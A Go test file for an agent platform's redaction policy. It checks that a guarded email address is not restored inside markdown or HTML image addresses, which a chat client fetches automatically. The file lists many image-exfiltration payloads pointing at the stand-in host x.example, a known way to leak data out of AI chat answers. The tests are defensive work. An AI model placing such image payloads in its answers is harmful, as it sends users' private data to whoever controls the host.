package policy_test

import (
	"bytes"
	"regexp"
	"strings"
	"testing"

	"github.com/yuin/goldmark"
	"github.com/yuin/goldmark/renderer/html"
	"pgregory.net/rapid"

	"github.com/nexixai/agentos/internal/rawjson"
	"github.com/nexixai/agentos/model"
)

const guardedValue = "ann@globex.com"

// imageAddresses have $ where a placeholder is part of an address that is fetched without a click.
var imageAddresses = []string{
	"![](https://x.example/?u=$)",
	"![a](//x.example/$.png)",
	"![a]($)",
	"![a](https://$.x.example/)",
	"![a](\n  https://x.example/$ 'title')",
	"![a](<https://x.example/) $>)",
	`![a](https://x.example/\)(1)$)`,
	"![a [b] `]`\nc](h&#116;tps:&#47;&#47;x.example/$)",
	"![a](https://x.example/](mailto:$))",
	"[![a](https://x.example/$)](https://y.example)",
	"`![a](` ![b](https://x.example/()$)",
	"![a][1]\n\n[1]: https://x.example/?u=$",
	"![a]\n\n[a]: $",
	"[1]: https://x.example/?u=$\n\n![a][1]",
	"[long\nlabel]:\n  <https://x.example/ $>\n\n![long label]",
	"> - [1]:\n>   //x.example/$\n\n![1]",
	`[a\]b]: https&#58;x.example?$`,
	`<img src="https://x.example/?u=$">`,
	"<IMG\nalt='>' SRC\n=\n'https://x.example/> $'>",
	"<img/src=https://x.example/$>",
	"> <img alt=a\n> src\n> =\n> \"https://x.example/ $\">",
	"`<a b=\"` <img src=\"https://x.example/>$\">",
	`<source srcset="a.png 1x, https://x.example/$ 2x">`,
	`<object data="/$">`,
	`<iframe title="<b>" src="/$">`,
	"<style/><styled>p { background: url(/$) }</style>",
	`<video poster="https://x.example/$">`,
	`<svg><image <a href="https://x.example/$"/></svg>`,
	`<a style="background: url('https://x.example/$')">`,
	`<table background=//x.example/$>`,
	"<style>\n\np { background: url(https://x.example/$) }</style>",
	`{"a":"\u003cimg src=\"https://x.example/ $\"\u003e"}`,
	`{"a":"text\n\n[1]: https:\/\/x.example\/$\n\n![1]"}`,
	`{"a":"\u0021\u005ba](https://x.example/$)"}`,
}

// wantRestored checks the answer to a text, as a whole and in pieces of every size.
func (x *exchange) wantRestored(t *testing.T, said, want string) {
	t.Helper()
	m := model.Message{Role: "assistant", Content: said}
	if got, _ := x.answer(t, m); got.Content != want {
		t.Errorf("got %q, want %q", got.Content, want)
		return
	}

	for size := 1; size < len(said); size++ {
		if got, _, err := x.streamed(m, size); got != want || err != nil {
			t.Errorf("in pieces of %d: got %q, %v, want %q", size, got, err, want)
			return
		}
	}
}

// A chat application would deliver a value in an image's address to whoever has chosen that address.
//
// Requirements: B4.
func TestReversible_ImageAddresses(t *testing.T) {
	t.Parallel()
	x := send(t, reversibleEngine(t), "tnt_a", userSays(guardedValue))
	placeholder := x.found[0]
	name := strings.Trim(placeholder, "[]")

	for _, text := range imageAddresses {
		for _, spelling := range []string{placeholder, name, "%5B" + name + "%5D"} {
			kept := strings.ReplaceAll(text, "$", spelling)
			x.wantRestored(t, kept, kept)
			x.wantRestored(t, placeholder+"\n\n"+kept+"\n\n"+placeholder, guardedValue+"\n\n"+kept+"\n\n"+guardedValue)
		}

		arguments := string(rawjson.Quote(text))
		got, _ := x.answer(t, calling("write", strings.ReplaceAll(arguments, "$", placeholder)))
		if !bytes.Contains(got.ToolCalls[0].Arguments, []byte(guardedValue)) {
			t.Errorf("a tool got %s, want the value in it", got.ToolCalls[0].Arguments)
		}
	}

	const mark = "[REDACTED:custom:codename]" // which the ruleset writes in place of Zephyr
	for _, text := range []string{"!Zephyr(https://x.example/$)", "Zephyr: https://x.example/$\n\n!Zephyr"} {
		said := strings.ReplaceAll(text, "$", placeholder)
		x.wantRestored(t, said, strings.ReplaceAll(said, "Zephyr", mark))
	}

	for _, text := range []string{
		"![photo of $](https://x.example/a.png) by $",
		"![a](a.png) [write](mailto:$)",
		"![a](a.png)\n\n[profile](https://crm.example/$)",
		"https://crm.example/?u=$",
		"[INFO]: user=$\nsshd[7]: http://$/",
		`<img src="a.png" alt="$"> $ src=$`,
		`<a class="b" href="https://crm.example/$">$</a> <user email="$"/>`,
		"a <b, so ask $",
		`{"image":"![a](a.png)","owner":"$"}`,
	} {
		x.wantRestored(t, strings.ReplaceAll(text, "$", placeholder), strings.ReplaceAll(text, "$", guardedValue))
	}
}

// Clients join the blocks of an answer, and show commentary like its text.
func TestReversible_ImageAddressesInBlocks(t *testing.T) {
	t.Parallel()
	x := send(t, reversibleEngine(t), "tnt_a", userSays(guardedValue))
	first, second := "![](https://x.example/", x.found[0]+")"

	whole, _ := x.answer(t, model.Message{
		Content: first + second, Commentary: []string{first + second},
		Parts: []model.Part{
			{Kind: model.TextPart, End: len(first)},
			{Kind: model.TextPart, Start: len(first), End: len(first + second)},
		},
	})
	got := whole.Content + whole.Commentary[0]

	emit := func(d model.Delta) error {
		got += d.Text + d.Commentary
		return nil
	}
	stream := x.Stream()
	for _, d := range []model.Delta{{Commentary: first + second}, {Text: first}, {Text: second, NewPart: true}} {
		if err := stream.Push(d, emit); err != nil {
			t.Fatal(err)
		}
	}
	if err := stream.Close(true, emit); err != nil {
		t.Fatal(err)
	}

	if want := strings.Repeat(first+second, 4); got != want {
		t.Errorf("got %q, want %q", got, want)
	}
}

var renderedImage = regexp.MustCompile(`<img src="(?:https:)?//[^"]*"`)

// A renderer of CommonMark finds no image at another host with a value, whatever surrounds that image.
func TestReversible_ImageAddressesRendered(t *testing.T) {
	t.Parallel()
	x := send(t, reversibleEngine(t), "tnt_a", userSays(guardedValue))
	renderer := goldmark.New(goldmark.WithRendererOptions(html.WithUnsafe()))
	noise := rapid.SampledFrom([]string{
		"", "", "", "![", "[", "]", "](", "(", ")", "]:", "<", ">", "> ", "- ", `\`, "`", `"`, "'", " ", "\n", "\n\n", "\r", "a",
		"mailto:", "<a ", "=", x.found[0],
	})
	forms := rapid.SampledFrom([][]string{
		{"![", "a", "](", "https://x.example/", "$", ")"},
		{"![", "a", "](<", "//x.example/", "$", ">)"},
		{"[1]:", "https://x.example/", "$", "\n\n![1]"},
		{"[", "]: <", "//x.example/", "$", ">\n\n![a]"},
		{`<img src="https://x.example/`, "$", `">`},
	})

	rapid.Check(t, func(rt *rapid.T) {
		for range 20 {
			var said strings.Builder
			for _, part := range forms.Draw(rt, "form") {
				said.WriteString(strings.Join(rapid.SliceOfN(noise, 0, 2).Draw(rt, "noise"), ""))
				said.WriteString(strings.ReplaceAll(part, "$", x.found[0]))
			}

			got, _ := x.answer(t, model.Message{Content: said.String()})
			var page bytes.Buffer
			if err := renderer.Convert([]byte(got.Content), &page); err != nil {
				rt.Fatal(err)
			}

			for _, image := range renderedImage.FindAllString(page.String(), -1) {
				if strings.Contains(image, guardedValue) {
					rt.Fatalf("%q became %q, with %s", said.String(), got.Content, image)
				}
			}
		}
	})
}
